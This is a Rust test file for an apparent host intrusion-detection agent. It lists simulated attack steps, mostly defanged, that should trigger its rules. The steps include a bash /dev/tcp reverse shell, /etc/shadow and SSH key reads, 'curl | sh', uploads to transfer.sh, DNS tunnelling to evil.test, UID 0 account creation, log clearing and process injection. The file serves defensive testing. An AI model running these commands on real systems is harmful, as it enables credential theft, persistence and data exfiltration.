//! Simulated host attacks that trigger the built-in rules.

use super::SENSITIVE_READ;
use crate::harness::workloads::attack_steps::{AttackStep, step};

/// A step that changes the system either undoes the change or makes it in a private mount or
/// network namespace. Steps may leave temporary files for later steps.
pub(super) const STEPS: &[AttackStep] = &[
    step("shadow", SENSITIVE_READ, "cat /etc/shadow > /dev/null"),
    step(
        "spoofed-name",
        SENSITIVE_READ,
        "ln -s /usr/bin/cat $T/passwd; $T/passwd /etc/shadow > /dev/null; rm $T/passwd",
    ),
    step(
        "spoofed-script-name",
        SENSITIVE_READ,
        "printf '#!/bin/sh\\nread -r line < /etc/shadow\\n' > $T/login; chmod 755 $T/login; $T/login; rm $T/login",
    ),
    step(
        "key",
        "User keys or cloud credentials read by unexpected program",
        "mkdir -p $T/.ssh; echo x > $T/.ssh/id_ed25519; cat $T/.ssh/id_ed25519 > /dev/null",
    ),
    step(
        "tiercel-key",
        "Tiercel private key read by unexpected program",
        "in_image 'mkdir -p /etc/tiercel; : > /etc/tiercel/attack.key; cat /etc/tiercel/attack.key'",
    ),
    step(
        "search",
        "Search for keys or passwords",
        "find $T -name id_rsa",
    ),
    step(
        "encoded-code",
        "Interpreter started with an encoded payload",
        r#"python3 -c 'import base64; exec(base64.b64decode("cGFzcw=="))'"#,
    ),
    step(
        "search-directory",
        "Search for keys or passwords",
        "find $T -name .ssh",
    ),
    step(
        "link",
        "Link to a sensitive file created",
        "ln /etc/shadow $T/hl; rm -f $T/hl",
    ),
    step(
        "environ",
        "Process memory or environment read",
        "cat /proc/$$/environ > /dev/null",
    ),
    step(
        "bind",
        "Sensitive path exposed or masked by a mount",
        "touch $T/b; unshare -m mount --bind /etc/shadow $T/b",
    ),
    step(
        "setns",
        "Namespace entered by unexpected program",
        "python3 -c \"import ctypes, os; ctypes.CDLL(None).setns(os.open('/proc/self/ns/uts', 0), 0)\"",
    ),
    step(
        "userns",
        "User namespace created by unexpected program",
        "cp /usr/bin/unshare $T/spread; $T/spread -U true",
    ),
    step(
        "docker-socket",
        "Container runtime socket used by unexpected program",
        "python3 -c \"import socket; s = socket.socket(socket.AF_UNIX); s.bind('docker.sock'); s.listen()\n\
         c = socket.socket(socket.AF_UNIX); c.connect('docker.sock')\"",
    ),
    step(
        "web-shell",
        "Possible command injection in a network service",
        "technique service 'echo x; uname' > /dev/null",
    ),
    step("service-secrets", "Secrets read by a network service's command", "touch .env; technique service 'cat .env'"),
    step("service-download", "Downloaded code run by a network service", "technique service 'curl -s file:///dev/null | sh'"),
    step("service-temp-directory", "Program run from a temporary directory by a network service",
        "in_image 'cp $T/techniques.py /srv; cp /bin/true /tmp/x; T=/srv technique service /tmp/x'"),
    step(
        "database",
        "Program started by a database server",
        "cp /bin/bash $T/postgres; $T/postgres -c 'sh -c id; true' > /dev/null",
    ),
    step(
        "reverse-shell",
        "Standard streams redirected to a network connection",
        REVERSE_SHELL,
    ),
    step("outbound", "Unexpected outbound connection", REVERSE_SHELL),
    step(
        "listen",
        "Interpreter listening on an unusual port",
        REVERSE_SHELL,
    ),
    step(
        "relay",
        "Command execution via a network relay tool",
        "timeout 1 ncat -l 127.0.0.1 0 -e /bin/true",
    ),
    step(
        "memfd",
        "Program run from anonymous memory",
        "python3 -c \"import os; f = os.memfd_create('x'); os.write(f, open('/bin/true', 'rb').read()); os.execv(f'/proc/self/fd/{f}', ['x'])\"",
    ),
    step(
        "shared-memory",
        "Program run from shared memory",
        "cp /bin/true /dev/shm/tiercel-attack; /dev/shm/tiercel-attack; rm -f /dev/shm/tiercel-attack",
    ),
    step(
        "temp-directory",
        "Program run from a temporary directory by a service account",
        "cp /bin/true /tmp/tiercel-attack-$$; setpriv --reuid nobody --clear-groups /tmp/tiercel-attack-$$; rm -f /tmp/tiercel-attack-$$",
    ),
    step(
        "miner",
        "Cryptocurrency miner started",
        "cp /bin/true $T/xmrig; $T/xmrig; rm $T/xmrig",
    ),
    step(
        "mining-arguments",
        "Mining arguments on a command line",
        "bash -c 'true stratum+tcp://pool.invalid:3333; true'",
    ),
    step(
        "filtered-pipe",
        "Downloaded script executed",
        "bash -c 'curl -s file:///dev/null | tr -d x | sh'",
    ),
    step(
        "ssh-key",
        "SSH authorized keys changed",
        "mkdir -p $T/.ssh; echo '# none' | tee $T/.ssh/authorized_keys > /dev/null",
    ),
    step(
        "cron",
        "Scheduled job changed",
        "F=/etc/cron.d/tiercel-attack; echo '# nothing' | tee $F > /dev/null; rm -f $F",
    ),
    step(
        "unit",
        "Service unit or startup script changed",
        "unshare -m bash -c 'mount -t tmpfs none /etc/systemd && mkdir /etc/systemd/system && touch /etc/systemd/system/x.service'",
    ),
    step(
        "preload",
        "Dynamic loader preload file changed",
        "[ -e /etc/ld.so.preload ] || { touch /etc/ld.so.preload; rm -f /etc/ld.so.preload; }",
    ),
    step(
        "bashrc",
        "Shell startup file changed",
        "echo x | tee $T/.bashrc > /dev/null",
    ),
    step(
        "binary-directory",
        "System binary added or changed",
        "mkdir /usr/bin/tiercel-attack-dir; rmdir /usr/bin/tiercel-attack-dir",
    ),
    step(
        "binary-removed",
        "System binary removed or renamed",
        "mkdir /usr/bin/tiercel-attack-dir; rmdir /usr/bin/tiercel-attack-dir",
    ),
    step(
        "pam",
        "Authentication configuration changed",
        "unshare -m bash -c 'mount -t tmpfs none /etc/pam.d && touch /etc/pam.d/sshd'",
    ),
    step(
        "account",
        "Account database changed by unexpected program",
        "cp /etc/passwd $T/p; unshare -m bash -c \"mount --bind $T/p /etc/passwd && touch /etc/passwd\"",
    ),
    step(
        "etc",
        "File written under /etc",
        "touch /etc/tiercel-attack.conf; rm -f /etc/tiercel-attack.conf",
    ),
    step(
        "etc-hidden",
        "File under /etc edited",
        "touch /etc/.tiercel-attack; rm -f /etc/.tiercel-attack",
    ),
    step(
        "root",
        "Escalation to root by unexpected program",
        "bash -c 'echo 4711 > /proc/self/loginuid; python3 -c \"import os; os.setuid(0)\"; true'",
    ),
    step(
        "setuid-bit",
        "Setuid bit set on a file",
        "touch $T/u; chmod u+s $T/u",
    ),
    step(
        "ptrace",
        "Process traced by unexpected program",
        "sleep 5 & python3 -c \"import ctypes, os; c = ctypes.CDLL(None); c.ptrace(16, $!, 0, 0); os.waitpid($!, 0x40000000); c.ptrace(17, $!, 0, 0)\"; kill $!",
    ),
    step(
        "memory",
        "Process memory injection",
        "sleep 5 & python3 -c \"import ctypes; ctypes.CDLL(None).process_vm_writev($!, None, 0, None, 0, 0)\"; kill $!",
    ),
    step(
        "descriptor",
        "File descriptor copied from another process",
        "sleep 5 & python3 -c \"import ctypes, os; ctypes.CDLL(None).syscall(438, os.pidfd_open($!), 1, 0)\"; kill $!",
    ),
    // The step opens the file for writing, but does not change it.
    step(
        "core-pattern",
        "Kernel helper file written by unexpected program",
        "python3 -c \"import os; os.open('/proc/sys/kernel/core_pattern', os.O_WRONLY)\"",
    ),
    step(
        "userfaultfd",
        "Unprivileged use of userfaultfd",
        "setpriv --reuid nobody --clear-groups python3 -c \
         \"import ctypes, os; ctypes.CDLL(None).syscall(282 if 'aarch64' in os.uname() else 323, 1)\"",
    ),
    step(
        "crypto-socket",
        "Socket type associated with kernel exploits opened",
        "python3 -c 'import ctypes, socket; ctypes.CDLL(None).socket(socket.AF_ALG, -1, 0)'",
    ),
    step(
        "io-uring",
        "io_uring created by unexpected program",
        "cp /usr/bin/python3 $T/ring; $T/ring -c \"import ctypes; ctypes.CDLL(None).syscall(425, 1, ctypes.create_string_buffer(120))\"",
    ),
    step(
        "log",
        "Login or audit log cleared",
        "unshare -m bash -c 'mount -t tmpfs none /var/log && : > /var/log/auth.log'",
    ),
    step(
        "history",
        "Shell history cleared",
        "echo x > $T/.bash_history; rm -f $T/.bash_history",
    ),
    step(
        "shred",
        "Bulk data destruction",
        "echo x > $T/shred; shred -u $T/shred",
    ),
    step(
        "agent",
        "Agent process or files tampered with",
        "cp /bin/sleep $T/tiercel-agent; $T/tiercel-agent 5 & sleep 0.2; kill -KILL $!; wait",
    ),
    step(
        "trace-me",
        "Debugger evasion via ptrace",
        "python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
    ),
    step(
        "scanner",
        "Network reconnaissance tool started",
        "cp /bin/true $T/nmap; $T/nmap",
    ),
    step(
        "history-read",
        "Shell history read",
        "mkdir ann; echo ls > ann/.bash_history; grep -q password ann/.bash_history",
    ),
    step(
        "injection",
        "Suspicious command run by a network service",
        "technique service 'perl -e \"system(qw(id))\"' > /dev/null",
    ),
    step(
        "web-page",
        "Script written to a web root",
        "in_image 'mkdir -p /var/www; echo x > /var/www/a.php'",
    ),
    step(
        "adduser-link",
        "Additional UID 0 account created",
        "in_image 'ln -s /usr/sbin/useradd /adduser; /adduser -M -o -u 0 second 2> /dev/null'",
    ),
    step(
        "password",
        "Password set non-interactively",
        r#"in_image "bash -c 'echo 0 > /proc/self/loginuid; echo nobody:x | chpasswd -e; true'""#,
    ),
    step(
        "module-file",
        "Boot file changed",
        "in_image 'mkdir -p /usr/lib/modules/0; cp /dev/null /usr/lib/modules/0/a.ko'",
    ),
    step(
        "key-read-with-od",
        "User keys or cloud credentials read by unexpected program",
        "mkdir -p k/.ssh; echo x > k/.ssh/id_rsa; od k/.ssh/id_rsa > /dev/null",
    ),
    step(
        "shell-escape",
        "Shell escape from a utility",
        "find . -maxdepth 0 -exec sh \\; < /dev/null",
    ),
    step(
        "package-option",
        "Command execution via a package manager option",
        "dpkg --pre-invoke=true --version > /dev/null",
    ),
    step(
        "python-hook",
        "Python startup file changed",
        "mkdir site-packages; echo 'import os' > site-packages/hook.pth",
    ),
    step(
        "library",
        "System library changed",
        "in_image 'put rename /usr/lib/security/pam_unix.so'",
    ),
    step(
        "second-root",
        "Additional UID 0 account created",
        "in_image 'useradd --non-unique --uid 0 toor'",
    ),
    step(
        "privileges",
        "Account granted privileges or login access",
        "in_image 'usermod --shell /bin/bash www-data'",
    ),
    step("new-account", "Account created", "in_image 'useradd eve'"),
    step(
        "setgid-bit",
        "Setgid bit set on a file",
        "touch g; as_login 'chmod g+s g'",
    ),
    step(
        "capabilities",
        "Capabilities set on a file",
        "touch capable; technique set_capability capable",
    ),
    step(
        "setuid-search",
        "Search for privileged programs",
        "find . -maxdepth 0 -perm -4000",
    ),
    step(
        "debugger",
        "Debugger attached to a running process",
        "sleep 3 & strace -qq -o '|cat >/dev/null' -p $!",
    ),
    step(
        "bpf",
        "BPF program loaded by unexpected program",
        "technique load_bpf",
    ),
    step("shell-copy", "Shell copied", "cp /bin/dash helper"),
    step(
        "preloaded",
        "Library loaded from a temporary directory",
        "in_image 'cp $(ldd /usr/bin/true | grep -o \"/[^ ]*/libc.so.6\") /tmp/a.so; LD_PRELOAD=/tmp/a.so cat /dev/null'",
    ),
    step(
        "logging",
        "Logging or security service stopped",
        "named true systemctl stop rsyslog",
    ),
    // The step opens the setting for writing, but does not change it.
    step(
        "kernel-protection",
        "Kernel security setting changed",
        "(: >> /proc/sys/kernel/randomize_va_space)",
    ),
    step(
        "raw-socket",
        "Raw socket opened by unexpected program",
        "unshare -n python3 -c 'import socket; socket.socket(socket.AF_PACKET, socket.SOCK_RAW)'",
    ),
    step(
        "metadata",
        "Cloud metadata service contacted by unexpected program",
        "technique serve_at 169.254.169.254 80 'curl -s http://169.254.169.254/'",
    ),
    step(
        "pool",
        "Connection to a mining pool port",
        "cp /bin/bash worker; technique serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
    ),
    step("pool-name", "Mining pool domain queried", "without_dns 'getent hosts pool.supportxmr.com'"),
    step("callback", "Scanner callback domain queried", "without_dns 'curl -s http://c59e3crp.oast.fun/'"),
    step("upload-service", "Anonymous upload or tunnel domain queried", "without_dns 'curl -s -T /etc/hostname https://transfer.sh/'"),
    step("name-with-data", "Encoded data in a DNS query", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
    step("custom-resolver", "Unexpected DNS server queried", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
    step("dns-tunnel", "DNS tunnel", "without_dns 'seq 300 | base32 -w 32 | while read part; do curl -s http://$part.evil.test/; done'"),
    // The step sleeps after installing its indicator list, because the agent polls for new lists
    // only every two seconds.
    step(
        "listed-domain",
        "Threat indicator domain queried",
        "cp /bin/true implant; date >> implant; { echo listed.test; echo 198.51.100.0/24; sha256sum implant; } > feed
         mv feed ../indicators; sleep 4; without_dns 'getent hosts www.listed.test'",
    ),
    step("listed-address", "Connection to a threat indicator address", "without_dns 'curl -s http://198.51.100.66/'"),
    step("listed-program", "Program matching a threat indicator started", "./implant; sleep 2"),
    step(
        "archive-stream",
        "Sensitive directory archived to a pipe or socket",
        "as_login 'tar -c .ssh | wc -c' > /dev/null",
    ),
];

/// Connects a shell's stdin and stdout to a listener. Both run in a private network namespace,
/// where an IP address reserved for documentation is assigned to the loopback interface.
const REVERSE_SHELL: &str = "unshare -n bash -c 'ip addr add 203.0.113.9/32 dev lo; ip link set lo up\n\
    timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 0<&5 1>&5; echo x\"; wait'";
